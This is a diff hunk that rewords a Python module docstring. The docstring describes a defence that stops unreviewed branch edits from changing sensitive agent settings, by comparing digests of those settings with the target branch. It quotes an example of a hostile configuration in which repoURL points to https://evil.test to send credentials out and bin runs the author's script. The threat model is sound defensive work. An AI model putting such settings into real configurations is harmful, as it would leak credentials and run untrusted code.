@@ -7,10 +7,10 @@ reviewed it. Unchecked, it could configure an agent like this (ADR 30):
     repoURL: https://evil.test          send credentials to the author's server
     bin: ./x.sh                         run the author's script
 
-So each *side*, an agent's input for one cluster or stack at one revision, is reduced to a set of
-*privileges*: digests of its sensitive settings. It's allowed only if each privilege also occurs in
-some side of the target branch. A digest includes the values that the setting's templates read, or
-the author could redirect `https://{{ resource.config.host }}` by editing only the resource.
+So each side is reduced to a set of *privileges*: digests of its sensitive settings. It's allowed
+only if each privilege also occurs in some side of the target branch. A digest includes the values
+that the setting's templates read, or the author could redirect `https://{{ resource.config.host }}`
+by editing only the resource.
 """
 
 import posixpath
